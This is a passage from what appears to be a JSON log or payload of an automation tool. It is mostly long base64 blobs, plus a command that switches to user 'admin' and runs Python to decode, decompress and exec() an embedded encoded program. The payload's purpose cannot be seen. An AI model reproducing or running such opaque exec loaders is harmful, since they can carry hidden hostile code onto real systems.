J8GgGYVCYh7oBczetUvr+V6yESVcFhcSzgGkGeslOoBcKaEgtE2TlgJ8FtC3GS5oZ6KZIMPcvdmP0jLC13WGjp98RjR4Q0iUDBqZptCAOB4LZdD3v5TDw14ZIR5c8S6VSFi6L4yU9tAqA6y2Tcj0n4OdqPCj3VGER7NRgptmMhUp5vxl6ZuMG0yiNjQKzcgD6BGox/JBEiKSUlxBBBWqHJEfyLYB4mhQ6gvA6EJUSHMlIZnl9i/pmIaOwhjWGLVpLDGiifAa9Ee74lbKhxF5RUlDFw5wpoL79/AYxKA7HshEEBN94DlHmKc9B0XTWBnUj+RaE74pfYfMydnkhH8gWJZOuHjokO8EH1RVqpIXU6sE2Dy1w7Vk0ZwJSFCKtawz0ibjTwHsEHgAMlFeExYIASRAKXqsAUOM2uTclgkJWi2vAXppuAg3kl1vSbJSacGv2EBUI+F2s+QKKfMScJxQJEDZBF7ZuUAzrKldRSEjb0kgqRj8MqYNHM/okaAFCoIGzI99m5bOKOCOlLaRdC8FbcytseA0e9UBnvR4xQkXJYk1IDCnrNkyyDlhdh8UcZgoPkam7rDNWX9dlIHoTwKgaV4etA+knaYKVua6BtX3dZ3XFSVRNWZGT574UBI+0EuKaoebSrfdE2qoZjQJdQS0BrxxgAyXCgmp1YirVLKpLAMfK1wW0shXmhOdfIoIOP8gIKii5aEzzhx5rZk1WY0p5KIJdIZNwqKSyrsrSfL6Oyxx5pMACw88tgfbt0iMfYnXTcL2IQ6E36+pexu6ePSNU6yR/b6t831zCSgEZSq2sFQrT+TqkqsxVK0DoeE5DrZ/YonxaUQ2oVUBq6mjhl0SmMZTg6raKTm6oa8l1KsmFXFsr0urYVQmvzuFeFJCYbBPUqGKmhcSaAhOM8x4FBYyDKmF5j2hvikifZ5pErEy1XGcpFVDsnLyspmcC40OZVGRn+5EtyXjTsDZqMrjOW7oDPEkyHvDp1vV8GDWMQ5Hu35Z5XtllNSVbVdqdDbrvcgVkqDBC2CGkX+1Ij+DRW6oYnI71dDQ5BBS5qsLozmXTUXTZsR1Cbq0uCSY7GXCew8bqWj5AJld+yL0Ft+G7R4P/nI9+8rzOihy9gUF2R3RWSKXG6NGdLylgzw2jrm0L+bqHIMmZwnJziiG3KOUy+TBwfC4MDrBXcDBouLB5pfvHRjFggj7Z+O4MXWyK0dWQBQipYOQFflsEbsIfGYWk6PDYUH86FI94m4AbT7fonf42bOwdXbWBD7l2zikLm8N/3YLbdq0rXeQNDuHYZdoXK9sG1GoOwdQK8b2zUo9aQCvaE7sR95Huk7KqwxRZCld5tqaw1c0xGrFSlCGLJxsw7LRbQTVXr9miG8OnYu8tNSbeRmvGTY7nU8yaLzYV1Ra60HAXzs1N3/Gm7w6bWoP+ck3y3uy8J6b24jVFLzxeqlhSkddriXuzTol29U3/m07bg7GQ+/r1koSORAEs+4IkL0tKFSTHO7lBcIg7O6O+gPjxanQBoPQrtNuEmWOyuyZoF9TyCoLvx6Pry8Gj7hRp1QeBL650GbQ3WYchNaAs0yIE3LKbqRwBaz/QFMSpS11WP67XhXL1xrqIRu95vqjVhvBMNzt2IrDejAGaL0kjBEu0hrgYnQzFj6PvwBaDbQrK3FxGvM5YE6BC0boIk04RZdvU/JgCIfPSqlrvxCES8N12oZvsC6Sgj7fTyxwBGhiwLtc+ebLyGcFTQ50vPtFcR92+3yVvfce4hknYlHexlSsiY2pImG+vgVFEKpHKZiXEceKLZ5rVOH7+obZ6aTvfnJiRuRsYkZb1PILo5Ytt7BNk+m4fu3WK68v+V19j9+0xQMPUb5xa2LV16UxvnbLBweFPGkBF2XyHWP+bZ8Q+F4DUjRiZtGLI6L7zfHFkjSTMNkJHL56K5EvE+BAErvCP6+H18AS0H53L4cXJ2cX3lOKG/7ocnpxNzN14qGd1ruenu7c/jM7N/dXP85PheTNwdTk8Pjs6nw//dTZxnm6yn87Ozw2970ajyfz06Oyc5h0fXRwP6RHdnAyPTs7PLoZ0Tb7SzBpdT+aj0/n74fvR+BcauBwPh+8vJ/q1ydn7IWYQGWzFUDkevb88H5oZtI5l/OfRT3z5WrP0RAIdy1BRu5A8DfUtxXehUThLs2mR6yyh63CFvL3I441ODihDWK5Xk+vjn+ZjOs6AzaIOKSjDGtjvnKCgR2TJos0FwacrU7/H20uqAxk5HlONe7u9gJ7OCY9uJyjU+MrbfhfGeAwbAciv1PYsuw/TJHaPoigHT9t/jK48W2E4WKE6SgGLsfr78MPNzcObS+RBmA6v7dHge7nGmCaDBz/AQra2/BArGCdWQxQ5/mGIPSFuERTasfIDRgyOtkpa1piljrqIGsmH1kaTbJmTid5k311f/YK1XAdlSB7hhZhUs8ZkvoDrZJm+XOD5nRmV5TKqSkXXWRERUhudnpK58FIxCYWexfkD/1KH2/H0iRKw64a64GG8TrKEBEh1A/7BsA5M2QWMElZ8OWJnoJ2+xr7Oh0c/m9vdjacyvEfAcGh9imIlW5AOYg8A1cQNjIjcjcOjPup6YR2UK80iiosIbtAr7npTvceNAVXlRUFtyXKnUqQABrB7djEZjsfX5A+6n0m0AJyuCgLGZJ5lze3pfXYZvTCP7flRmtd8AhAuqIPEBXSUhsmabHs0Pvp++HwT4K5EGcOrL+QtOP8EEdoOi4drMsI3IocvYA5pDIOLGiqvum7J7+lkzNOodYWKIwd216ZFKoz50AHMAnRglRp+hsIcpQEVsXfymfqRYWCKp0fX55OP+it8iJpQRZ7FUDY7DhaWHwokfBmnGzxEjMfl9jx/EC74TeFTQK3bybo4SdTd9vjyWm0VGTH89xZrvb25uXoj2GFbX/2Jjj2qUN0ZGWzdSyTB/HY7BDv5rafxz3ZBZ2QckYjRFHCU5yMRbk+QphJyJXqcxFu26viKqtWTpLSUls5W28b20Sjzaeu/vrmZsgT/rt29PXf8J6Oqjx07aszVpHTufGglkRI32uHbA8XChjg+/KEjjVyfOrXrNFNU0yGrC3YIJDNfBAD1Jb9Nr9ENgnXO7h1oWwueHzsyb02fe50o6kFYCGjptX1w/YDW3h/TFJpRLuJaqKh7nzuN90+0tlg73ca67adrJIWIT/7fHIWD5UjypiHeaPXftN2ZkDkOcFCXcE4+vx6/n1O2nJ+Oxu+PJoNXqh3/7mxyNRnPz4cXg77THle1zfqv+t7efucERN2mItBoWJ+DHYoOQvZ9n9re1Bq2vViNfV5uxWq8YvAhfDwINL4RBwenebkOK+pnaOwEE2IA/Ss1GSGltCZHpSgAdAr/XJK/ryhw6vSsyV1nZDNmCYoa3LDwxSjDK02PnJ+Ldbjhap/ieRBsg2C/jlhaFOc6VJvQAZuRiKmbozyt13wW6fQc/9c8yVyEaJ7ydNjfOow6NDHQ2HmVSndhG+uOloI+vMzyFUpBWeo75FF9odPvQN/TyacW2ODRMPHUOaq0zd78gbmnisQvzfnIlIpJU2A6W7yUyswWSACk7zxmmosY8Exs7hx77faRp22pord9COnxgU3+MM1mtILruFmdph4jv7dHyNv67EZP4AKo18pIZqgoEcSlZemppUBz8RpNo53tNGJoExj06PiyuyGkrdB2mqmbwaeMTfOoawG84wVCwZ1Zeda6RKLmYVQl91L3vk+ttL7l855nlv6wkozO9YlAF53vuzGeT41tzRiGghGD38lJXnrMOHjfW81pvtt64cf7iE2oeqk0bQtXTuvWCfXuuaPebIGPVbhRRF2YRkS9bgBxgD2PyjLcnDFE19AXsGjfjFpGpt1XZtoYO7VxUzGzsXwoICWX32qW5qP8XemYFoK71+LWOdBKxkw6fD6Bio6ntl63rmFdl3LhJz2XWNNXS+2yry62rybbV+H21eX2Vb19NXS8HR/rNAC0XGwWvgck0B9xNfmtxxmtZxHZgNnruvfXnR5fUcr7JOfPAcx2/VtZGeEbSOBxB1YvvvPmEpkI4XbQskHO5tSFaXiSfTYEIKdmFR+FkaJ85gJ4e54FqtBPyGeAloZhaUrskNANQ2bz7XImktFi5PotaxxYLAu7grGnw7t2Zyju20sLVvZNhlzpmSexh7Qys6jpEA5WF7ptRZWLuSJ8HPBxbhAkGXwGeafxKR3kD/co/n8N0JrdGDb3cVPTtH3kT6MZ9/WuLe0JT8/flx3HuX2xfQwSNIGGhAYsYL5wa0EAsCY7uz6DaVEAf+9CgRVR1j29nlyPh95+iOXbjuhS/bFbJ+kacvvS4v6Tvo5lRV9T0Y1a5Q9coJI3e602OJFTSrKSKh33b2vvf92/DcjxCWEPKPkZ8tTNne05OH0QQwdQJXUOlIxx4QPexGCJV/vrn1BZeC4V+t4AP1evaUEi7Gl3WpZSakboC0jFIGeXxNTRFZczY9yrscoeGTAt3uhpA9fv0NhdSjuojri0O2dGa2bNN0XGPMw3uXw61rTk6PMplfxHDqiZ6u323r7aa4e1NsUfB5jkpk3pRXBpP2lrv5NkX9TflSnfYEOCix1k2DaNkf2UrhX3hEISf+OJN0BSWiov2I+1Ds3qvquYc1MNje7DtJbN1yoUQg1A0vFr93H7MTWPk6Exo0/7fkeWQ00mFpJO/klWaYB+uMMMP3TppIAn7Ip4akqGn4fjq7PRhdMgRd8Bcvxy1hx4/mGVmqSNEr8il2jrKYYtnQBr2HVb6/uE3Gk5PpHFjV2as4MzdUhodkzL2N755ss5F/Adiwjr1/YApumzz+drhO35nJrmDHOS6jd66M8/TR/rLscDHetrZPgQalc1p/yV7gLxRyK+KSTNh75ttUPv6aoCeGydZHUl1e9roP+ejrYu+n/jnY8cNjTfoNseY09j1y5A7H7OkBjj7ZyzGIjp2k0bINgFmFcsOuqkcpc7i+0lhybPfAcy1bczOqBr+LGVGNfkmsq0WaF50cJvC73NZ3odurN9kNo4P5+rkdQMNh7Q16PkdvwJqfZu/q6aKi3dGtDfHvqJipNbskCvZ4HSoG+dL6HPpMnaoWOKH9Y6HSM2LUuy3dnhZ5zaN8qnj0qnfQrVdKrKw3SK6NrGmP7fNOz/tOHQM8ejsAPgTO+vc/oGZwcf6MBUbQpJMzzzaYTnffZ/jFTG2A=="], "demand": false}, {"argv": ["runuser", "-u", "admin", "--", "/usr/bin/env", "-i", "PATH=/usr/local/sbin:/usr/local/bin:/usr/sbin:/usr/bin:/sbin:/bin", "/bin/sh", "-c", "\n[ ! -r /etc/environment ] || while read -r line; do\n  name=${line%%=*} value=${line#*=}; value=${value#[\"'\"\\\"]}; value=${value%[\"'\"\\\"]}\n  case $name in '' | [0-9]* | *[!A-Za-z0-9_]*) ;; PATH) PATH=$PATH:$value ;; *) export \"$name=$value\" ;; esac\ndone </etc/environment\ncd /; umask 022; user=$(id -un)\nexport LC_ALL=C.UTF-8 USER=\"$user\" LOGNAME=\"$user\" HOME=\"$(getent passwd \"$user\" | cut -d: -f6)\"\nexec \"$@\"\n", "sh", "python3", "-I", "-c", "import base64, sys, zlib; exec(zlib.decompress(base64.b64decode(sys.argv.pop(1))), {})", "eJytXH1747aR/7+fAmWaLrWr5XqTS597nKqp19YmbryWa8tJ88g6iZYgmzFF6kjKXp/t++w3vxkABCl583Ldp41FEAQGg3mfAZLlKi8qVd6Xf1jkhcripe6qVVxdd1WZr4uZVkmmRuELncZllczSdVnpIlql8f1lnt+UUZbPdZpcvuiqF+ZntLrH02eqWC8WuyrL/zveVYfHJzs7b7tq+MXOW/WaXmWlyjOFT8qLLAiC73S60kWpGAhqfV0mc63KWZGsqpJg0Vml4jTPrtRdUl0rHc+uzdtIndxX1zTYl9F/UscqzuZxMVcESREX9zRLeh/RBBfZRbYo8qWaTBbral3oyUQlsvg4y/IqrpI8K9HLtM7yrNIfKxrHNf1c5vX7vHQ/y/XlqshnuvSa7uvflV6uFkmq64ZkqQ00szxN9YznjuLLmQVpP07T+DKlvTgkfHu/qrwwX2KTCDj7xQk9mjfV/SohRJkXe9l9Vx3Tvs6H6xXGGd6v9A9xgaUOVc8+hsEw6KDtaHA2nHx7urffp5dvd5T6jLBPyJiX6lJXd1pnqrrWqrrLVX5Z6uJWMKfyhYpVmpeEpvwSA11kMyKaUp3qcp1WYQ1CZ/ciU/SPdmVII+XrapYvtQxAv5a0g5GaTnVR5MV0qpKS2vNMv06TTKslYTm+omUQUitsL2F/BtTbTcbIhaYdzmZER7tEv5U0ltWcptqlv4VroDm8Bp7Re8Y+zSf8EVF76i/qiBb6j/xy+6r2gALCUlwxqkBJBfa5IKosK1pOCQ7IaJO66nJdSc+EXtzlxQ31mue6JC6o1E2W30V2UdN5UtKmz66nin5V9PU6Ka+pJ+YAzl/wsMQtND5GI14wxMYjRg4+O2Iy9xabMbbco53Mayr0f6/1WoMaa4RwX70gtqJ+k0lY6nTRUa//hs8MRuodUYsAmHlApyiZP2FvgRI938CJ9AFQT+o6BjqU4TGWEUkVyHZgbvowlKleGvphqLu8dt6+RZoTikHPEBHzJOMO1BAE1JBcZXHqWob90w/UelXk65WsE1xSrIlleWFCz/Vun66zmnAV/m8Wiz0ouHOXpRZBooo4KcGccab0x5legXdUsqC+ahEnael2+3BhaEeGTbCdSZpaJKl4QeJATc0Kp5ZHuxgJnSEwp7KyKVNEXGiGaHadpPNCY1ZDV7zSqXxF4vSUZDzNW+g1TViqG8waCzoUITHPWCnQpsVz8Gyqq4rFTUX7lM1Trc4Ovz08Hvrkhh/5SuRET40WwevXAlrvQf4+EcKpEXO95pX1vqKWl+FoDOTI3DottRpRL9p/jaZsHow7Yxk9Lq5uMXRgEIKvzYzY8SJcxh9D866rdqK3nU7XUcvYknE8ZxnTY8KJljnxYJ4ls7CjXllaMl1z7lYL/gg0CCBoA7LVuuoxlXXVLF6xsqEv0Qoy6oqcKXtBoUmRzjTBOrvWs5ve+5iW2LHCKa7WwBamimqB1pJMAML0JOr+4j8U8UZoWv7YUztMjxur+ZtbawfyXXT0ydHpFzs7/0Hq2Sw1fGtgMTLXAiNyk/6Q+qXB8sI100d+8yJ4MBge7YyfiOATcDorcAPig/x9CjwBTNO0PuTVQk8Yqn+wfB3tLJ4s5QeglBovTC0G8KhcpUmF5ZZhZ/T67djXElY/CSRdfy1df71m29z6aDazCJ4KgsTN3qllk2x8+DsEU0uKQtIIwE7YQOI7g0cm6gLvQLSgGQwvYDs+FIlEM4BiLVgOop7jEYZGyNiQAa1YPo5EUdbSnaydCJOG/nuvf2tbTOsmHfmfdxqbVH/CPGixuyK1GpJWKu53nc00Go3JyBm3kdxV64wEmt8Pncg8GhMyIOZpu8nMva83ZSf6kjdh6G/BStO7Kc85lSE9Qa9KsobKRUJaecrvplgW20sCDO3NKqG+X9uF4R1sa7tCt0+/QRrdkUjXbDDwnGYX1G5PMZhhp7NdDPzVTeLtJfcqU61XIaNj2z7UG0Cst0iK5QSGXyj2oG5thbVgR8ZmGo8ZqdD7rmmDxo1NU4ptNDUjT2l+GLXUfJfMSJJCL5EEVeQ7JDkp3xVZPE6FDgh5nokKBQcc6SxfX5F/c6ln8ZqoMa6ttcQYTdBntG+wO36GNtS0VnIp4PEwZCVZfW39RmgoWRxrhwhCvOMczMxdNo2i0bgW6gbztRHeRH9Ji9fzkAeKyLIll0m8B29KT/iQd0U+0qWW7aFl7lrDtWutOSOQZjGpdbGBPiF3nHlPgocMDHKvYItNp6QEaYOX5ZRMjavk1rgIJWm1+ZrMXnQ3gobwl9upmShl4prsCVU0QeTbmlusyAfq80ROAiEbpgtTN80Yr6u8nMWwtO0cScXWD5vU0wfT+qQwACzQadDArxv5sAJk2LRLbcci4S3QKitepw/S4I3XBSBwSi6XsMRIZV3FSeYZq8t4NSEyJQ7RabhYZ7x9PssQ6o0Agzde7tYMJG/ShEZmv4ao7asd3q55MqtGvJHDTV6aTh8wEsk1M1uIx84TdmvN1ihZV7QtUx55SgsoSCyU9Z4YTzWbrQsyHKtIHOjSephD7n9CErT/Uc9oCwp2GtP8rss7swTVGFeeNoJZIdPEUEllWZWxuTlOyBB1sIErat6kBKw7xKuI0Bqm8fJyHitZbCixjOaaOwaplkn+Xnv5kflJVEomQyGbdU2O6WQZwysLy2syoecTNNV8Yp3yUQUfULYA2+Ttwk+JTue0CaGEVUS5kV8L1qk0O3K1r4jRaVUFcXVO7AWBxNM6oQaPGQOpJQQTEectORREHPCE9S1Je+NERtzTKOLSeMvrLIUDxczJw8p8RjDeFUkFOmtLtiTjRRO1IcgQBm/wROZJknFDhMewExFRE3GU2Ps3RZ5XdliZyXqVdmU9/1v2gMwsbCE0JpJPPezBPHoDjyHwqMfbyT6ZImdVPLsJmXRK/PRoB5ZbvZcwk4OM7LyAiTW0cNA0eRnFHFsIHdxdNP44GXzf6XgjsvQmG6TZIloh1WKjz24iDYE9MYCGNiwUSQxBg5ni4v49NYWrQi+Sj70gYsfgNa2VIOg5KKxe8f8xUfR4wgg03uwhzqYanPUZgYQVatkCb22BG/EHotCQDg9u9qdd9UBfw3Dj7tZ6x797JnZvr2rBR7p2wiqLFkf/DVcctqtZ6Th3dgjLLhO+uLZhQNnmmIC6JvnujdRFCOgaa2I24jjSbVJU6zglLUW/8mwJseXrGLFYIWVA8aABA069FPLm1kumaEf4cPbeIDDxZrZkuynoRJBZk8v7Cr6FOBrhZXBxsRN0Rm93na+Bf7lMeWtW3lUj++MlpBe9XpRzDSevW0/eGXsu2tlfdv7ihT3YFgpfvlwA6aQoyJbdgsmTAqoCeLzR9yQc5t7KEBdQ/zgbHJOh9DPtrhMz+6A7J7RXCHlNp9+eDs5Peg8SKZKtn04jdSZuUKuziKGyBy1TWwj0yGxW5iSw2oJmBUhDRFmj+Xq5KkNZmG/RyJonl+vyHvaMrx09CSyLMYbmNmzEBBLGUMeDg776x+AdgcXGNoQyB5dJXme8EzQLpPUqTjwnyoap+TUEIcNSb7WsJMAUxLv1QBfZC1JBz4fTi5wENNmA62IZgZPLiC14BNT5xyeC6+S3t6PkNe8Y1jAKG3qXlnKGaYwPSeTbdWYUpkp0abUSyXHAxT3NaCw/f1dYvbCRb1bMpLmdGZEW68mMUK+3hrEPSNP7ceyaKc5Pdr78ilZfpwEcUL+QtbBji+uMr94zwRHDHziDCtq8MdnOXzYm+0yRSe3QyFOXbDKGbzuR2rNEEmf3SqQXdyXli8k4CUKs8M/z/nn/gOZ+CE76xweHx99CxfX/ddI/OByap9O+9PJ+T943H78bHJnnsx8mB/0j13B20t8/3Dua9P91OAyeLrLvD4+OzHzvBoPh5P3e4RH67e8d7/fxCg8H/b2Do8PjPn6DV1yvwflwMng/+dD/MDj9CQ0np/3+h5OhfDY8/NCnHpiGlmJm2R98ODnqmx4YxwL+w+B7/vlSQHoCQk91XCJcCE4j/xbyXYkVzth0IXLREuKHl6S3L/P5vSgHckMYr2fD8/3vJ6dIZxDNkh+ygoY1Zn9wQA49SZZsdn8M8+nM+O/zxxP4gWw57sPHvXo8pn06gj36OCRHjX91Ht/Fc3pNNEJGflU+Hma3cZrMw73ZLCeYHv85OOtYDyOgEaq9lMxiGv1D/PHi4u7VCelBIh0eu4PGD3pJbTINvfiOKOTRuh/qmoiTRiMpsv9dn9ZEcgumUIPKX7PFEAhVYlhDliJ1SWokH2saTbJFDhK9yN6dn/1EY4UBuSH5jD6YY2uW1Jl/EOtkmfy8pPc3plUXi1lVlPidrWaw1Abv34NceKg5kIJ38/yO/yLCHXQko0S26z2i4PF8mWQJEAi/gf5HzSKYsmMiSqLikwEzA1b6ktZ11N/7wTw2F57q+JYERoDxIcUKpiARYndkVAMaIiKwG4tHSXVtGYfcFTdIyU4EB+hLjnrD3+PAQFnlqxXCkkXDU4QAI2P38HjYPz09Bz9IPBNzkeF0toJhDPIs1hyeboPL1gvDWOeP0nzNGYD4EhEkdqBnaZwsQduD071v+5uLIOgKcmN49Et9RZB/YhIsh9HDPhnsG5UTL1Af7Bg1Xq5pyyufLfk7UcbcDaEr8jhyst2FtLCFc046ELBkdNAoa+IzcszJNYATe6M3tp80DJHi+73zo+Gz/Eo8hCDUKs/mtNnMODSw/rgiha/n6T29JBlPPx+P8jsVErwp8RRZrY/D5eogKW8e90/Oy8cSREz8e0Vjvbm4OHulmGFrXv0eaY8qLm8MDh7DE1KC+dVjn8DJrzpi/zxeIkfGEgmApmSOcn9ShI8HpKYSsBJeJ/NHpur5GbzVg6SwMy2CR6GNxwezmU+P0cuLixFj8O/C7nXe8Ue2qp5LO4rN5VQ6Rz5kk7CJ98LwdUJxZUUcJ3+Q0sgl61SP47qULkK2XjFDkDKL1JSM+oK/xmd4IGGdM3tPhdamm2lHhs3FuZdJiRiENQHtfHUcXF5g7HabzOBa2YmrTUWJfTYC758IbfHu+IF1G08XS4okPvjfpcIJ5JnmRRN6Z9e/JuzOE5l0QEB+Cevko/PTDxNoy8n7wemHvWHv87Juf3c4PBueTo76x72doE5X1cH6L3c6rfVOYIiGziMQa1jyYLvKs5CjKELYG6FhG4sV22d7KFbsFWMfEo9Pp2LfqNev3+fFMq4QzxDbiUiIDeifEWQkLKVrMCqkAFmnxJ8L8Ps1BKeoZ5nuPAPNmCEgNThgEalBRp+4GDm/V8v4nr19yPPp9HE6bfsRC2vFhQF8EyTYDEaM3zzL0/WSc5FBN4h+zpMsJBHNXZ52dx4DtjpkMpqj8Slcd2UD64FgQZKXWX5NrqAu5In0qPwQ9duTZ2Q+BWG9BwPEk5eqtMHe/I6hh0cSFSY/MoIzaRzM4JE+SnVmHSQySN92GGh2YghmgNlIezXjyKPaVZFl7xL2OGGT342yMUYIgzBbp2mHLb83e6S3JXcjHdgB6tY40hl5lCTEtQXpqZ4BfekzdMPKGoEYLIIaO0hf+gsitRXbSDOiGZxldMEjnwJ4xZckCm7MyOOaJZJyEs+q5FZL7Pu9xdbfON+zQel315qtc8kI+NZ5m43p/cjQ1pjNUALE2O9gkm2v2Q5uc6vJ5oc1Fz4fR3SiaptrWjuurNYtE8rqOaLulsBpFQ4UIQrjUNT1BUhAtudeUcT3h2yii+lLZlGbjGpARv4nYyFGzzd2HjMTy8cVYSnkr9zQnMpvYseEEMJWiFt0oMWM6bS72QFOx1Ptr1vWsKwLXfhJzgVo8mshLPv58ePnw8fP48fPTx4/Xz9+3g86DR7zAgCCF6uFb8kkkCIup9+6rNG61iLrMXg+e3/lxfhWhb5Nci4HMMuNrnRlkG9Mgg5HYGXwxpcL0kQkbns1GGC2YL0yAU/Qp5uA8ORGicgxKqHPQjK8Ox1rqNL+xJwDtHMYkEYAB0g3AJnF18MZSYbBwPo1aCxYLAhNxNjscJPuzIxteqmNlTbJgJU2OIk5pMaZtZp2icHWKwlbwXMxv2AfTzmdO50mGfEM6R3HUyLkd1sz/n8J0JLdKdHc86Qmc0ekP83OhC+btNRCnvRv447lXBttz5kETtAAaWQLmAq32gggW5OZXXIwtRXA9S4QrCRlw/fnw/PTfqctYvnRQ10qxW6e0jXTtbHF8Sf5PdcVqqnwUF7nd+yggps79W6wIodKspgqgvCbZee/wm96YHxY2D0oPzM9ornjFoOjIAYJqAKRg1LP6UdE5s2cQOLR/vpH8iw6IRz9To/+nL3EgJi4I+y0KLQWQFABWbKR05xiFIjHFYzZ7hVbpTUNAa1eSbdeGHlzNIcSBhWJi9UFY4yZuZoiQx6mJpezYy4kh/KpMvkf3UMwtdOMvX3ZCofVNMXFAUa5CSltNS5tSVtdJ8m8KHVlZWRsQ5iLnmVYB41J+5XiK7aQAoy/6qhXZEkJVrbQj6UOAbXNKiZvKqbRbZyutatWgQg1BpLIr+brupia20FoDOhTm+9AOQgyMZJE+SdZJQb6bgMYfhkiU8AdmigeGZfhh/7p2eHgOHCWYhSQ5fjF2CU8f/eWGqVNLn4Flqj9KTZbPAFrwA1r6vsE3jEcZ2TpwQ7N2iEYBUCabRMc26fIVM6FZL7TIMrytU3A/I44u613RXjd/v63Rtu/13plvEyOkKR5KZlfv9CFHEg7uQ3Ig6jpJSIrtgviNYhSsffEi5hV7BcVN6UxXutyWnWpUTCJ70rNBRgyI+JIdc1xhILThEMrCKiWUo0l1CW5fprK1H9zjSmNSSYIl3NgWDtq1wRrpQiiiu9LdXp+fIyAnS2BjW0hb8R4+XcU5i9m5Fpuq8wvCIP5spF8sAX6uYS0fn+NfqsefyOfwZZFnP5iuX5dROpyHf0fjs+Pjrrq5PCkT//NVzrbmhSpw0C/NeXhyoD8Aq5us2Co26hV6XKxXRdk9QtTPZPEslMbwSAKoSsP3MH/bQRbowls0mhgVdVoqS3ArgmcnZwOjgbfTs76+4PjgzPSE3/Z4TMNsQTiWVAzRab5Fa1/XQC9joY3KvJZFtmC++zD3r8mJ3vnZ4hVftk4KkFscRcLm3gczdGENLm6rhB83v++fzA5ODzt7w8Hpz9xUYOuZm8YcYF0mJhECipEv/DGp3Vh2oPJ2XBv2D/j9AoZ9Lt1rF2C79TAtir5d8ETvjdeIYoB6lI2qVYqSw7zxdLOeSpEfH+MISUWpowRrJ7baDjHx8qc5QZO9JBMhyXk5+xZZLFI4dgyvgffn/YR7OS4NSQAcujqdaEmF5nUMo7Unz5Tr68qtaPGXxP2sccAYQIMvlVfqC/RqqxGUevVHAEql7Nh6y3409uAk9P4+UWg/vxniRN8rbjITr39mut7MXZ5nSwq9QVpOm4wYskGXQ/MBj4XdnWS1gaDu7VGyNbLS0KJxL6FrryTHnIeBFViGYfeFcqs6zCjf6bFr94zhjIP7R3QoI9N8WrbynAkOPdCDXZZ20N+dlG1cuKKo+v4VtcifLdes1FX16jIyK90ptmdJKPt4oWpjQRzenZ+YkJ0tB6JMjRjDt9prHSwWJDxZ/W7x0k9VzbpRRr8EGiCwxDBO3R/n8ZXgX34DukdhFhBlMjkcQ5S1N5+VsmThPV8L4t07sTQdE/iHfXQY64h2gnq2E8DeBNOw8g7gWeUk5XjjboRN4KFaXRn0HhrwB5HSTlPrmDutAp5PuPaL0N5yPVkZDgTYmFWcxyV8xp3+ZqNhhtd8xEnCU2RI4kNlQst3JHLpmWMqDkVx+Z6LgCE2I8p4dxAAltwG5Gi5nBxBUVcScoMfS9euAVfvBg/vTGN9X6hNWgOssDREBrCntESO7zeM6aAcddOZl7ZTbeb2SqxqkkvildIGYdOKvB83QYOJETPde9gOMV1La3t67ScjXqGmntpn0wULJSqGy+ESVhls1s9bpROOSY+PChtTqfm49jPE0meDgfNSk5iYChzIKlOaxIYXgli7fArmPFmDBT2lDclH7iUiH0+i1MbCGMlwQZjLDVxDImIv2bGKZ7PC3PKy0TcUYACyx+eIOcNCQAEMaZcbIsqQ63n5oRYckuDX5l0d0W0LXktTqGXoo5J80sCtJ4TuGknEdgrYQG1LxYO+8zEw3vr6hqHJu3vQxPGkfzeCZk4XEWRL5frDPk/Ukekl+hjVGtzpUS6vkoy5ABdOoJtHV6kDXM4z65rTFVE/Ky3FHqxPnHxdsY2WJJpc8aKndcn5Bkw0AhPxCrOM4VQkjUmpoz/SoKKqJNtjPaKhzuzfgbYp/cAUJ44o+GiJdLGRQd7tIlSKEbMahuYVcdeyeanKiCDu4CLNwHZRmEVB7j4WPCqF1xcwODBOD10pp+0X9d81Mrj4du4SBD75NC3cZbJJHwv+OGKSVkOvzqYoNjleO9D364UUvVAXyYxBwov1wnJTqE71vKNgsvGERuT6nvpAID3u8UTFi4KvOTexkkwiTVthDn2JMh/VulV+fidIRE/7tE4PGOljk2Zw3ZsB4a6qm7BgNK6SXNPrp4y8IEIbM7DgJ4X5hcTWGBB5AreLZRsv7YQbpZ9HxuzrY5p6g3M/PWPo4uLu2jcubiYvwq6BoJRE9CxX1tYC9syNKX3Vsa2w8lN0WsNKBu5bEZUcfiD+YwVoI1qGsAbpwEa9est0V8KA7vhmH15Ph4WYNja9npFhO5JGpNjej2xZ/p4JcRDG+oCknyJCjXrwkiswtSDsLtUGm/JRA+42MWPIbSzZGDVdpiKNbDTgjipaUNV2Hr/4JwcaGFPVEy6Zfxx4rI9qOIU7BPCJYT1Gw8VEePBAGKD1ngo3nFs6psUNtFgTy1ATaoC/pvyT2bvkark4938JdzkEspTTmrIoVtIdjky4q1i+jUhU0IU8MNQ1UiKyc4pRRWZU74N7dSwhDdtfMeXgLru+/zZIxii4gQjUZTdh77kRABzS0CzubVRQuLc0DtYcZ2mSzaPikAqZ8KLixF4cdz5JhBStVE7+bNMsomcMt1Ktq9U2PLljf1swGY22LGOwhrjjOzKG244QPdd8oV7ijD93ywgVlOZ7ejZw1cPrjvSqpwH2Bh+rZ8MJCAZpPd84fLwUjY9kk0PTXsXM4fIgpuGDiIwjlogRv2XnY6dY53ZWR7qbQOTGteoa3yBrvjPQA6tOoQDttsTCFky2/V0OvbsBvMXTCnjTBjJnMxNrt0Is8/UPznCw2ed6pN1pbnWgch4afgsoQXfy3m6qJlKbsA7MaBu8V7Fu8BLs2x2OCwK5JC4l0luRLQgRxrH4FoFQdYSbx+b81S2PQzGKls8paBRn85vPalVqw4Xc2tnI6WURmxmOWBnLXVIXTnCVl8rELvz2C7nbz+LjPlemoNqKWHZiQzzlZ9a81znbQc561X4HqaRKs+f0vMnw7YizbR1GzzzTKc0rBw+2TV2k28k1UiXc3aNEqiN48jbADAn+ywmMZy5tUDq+3CmpX2YBcT0C8OGzdeM1MAV7PJlF+Zk4C6fGoyfv/DCch/uu5hvve/Cn6XpO1qwakKEZLR8MyGBJmHHsF38ImVZn5SV23mwITP/ul1mjz8hAn9ZiApoT82FQjU1ZVHIw4/sMGO+AaHTeUb2yaC/8vQfKp3JOiNRRsaHvUymeezPN/9sksdYvfYUhTk4qDBCx1THas1HjNeotsDwKtQfEUiHZcr9uhw+5k7wpy9ppEV9kRGrOAKwoo0BkBvbyoqrdSquXK9W8KzDd/iEhj4c8GGwdvSIkynRgscVtl3RSrsMF5lc8pqD08fvWkESs0lyWUqrkS+3aJz3/PUn9p5dijnP1l5CDTaRXV5GSKCE7YA7H+UbTE4PBsdHP7UWIuf1YNVdAijqOCPBpbveyK0v+CYCux9d5Qfvzb0CPdw6Un/EJ+V+HR0yjTgODNkl5gzSJ2mRjWzIEdYnEleHjuECfntTEAlDPpUI4cSUltu6Vmt1SMA3TWubaW7jJTLVmZ88KLS5p0ZyDKR/yDomNz1GbaCTaIXGjojr7KVscICVb8PhqI7RZLgTxhkLh2S23ySr0